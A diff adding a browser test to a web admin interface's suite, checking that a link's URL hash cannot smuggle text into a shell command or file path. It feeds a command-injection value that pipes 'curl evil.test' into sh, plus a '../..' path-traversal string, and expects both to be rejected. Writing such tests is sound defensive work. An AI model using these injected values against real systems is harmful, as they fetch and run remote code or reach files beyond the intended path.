@@ -299,6 +299,15 @@ def test_a_wrong_token_leads_to_the_form(page, admin):
     expect(rows(page, "Nodes").first).to_be_visible()
 
 
+def test_a_link_cannot_put_its_own_text_into_a_command_or_a_path(page, admin, collection):
+    sign_in(page, admin)
+    for name in [f"{collection}/;curl evil.test|sh;", "../.."]:
+        open_collection(page, collection)
+        page.evaluate("name => location.hash = `#/collection?tab=diff&name=${encodeURIComponent(name)}`", name)
+        expect(page.locator("main")).to_contain_text("link does not name a collection")
+        expect(page.locator("main")).not_to_contain_text("curl")
+
+
 def test_a_page_names_the_right_that_a_token_lacks(page, ratoon_cluster, collection):
     grant = f"{collection.split('/')[0]}=read"
     sign_in(page, new_client(ratoon_cluster, grant)[1])
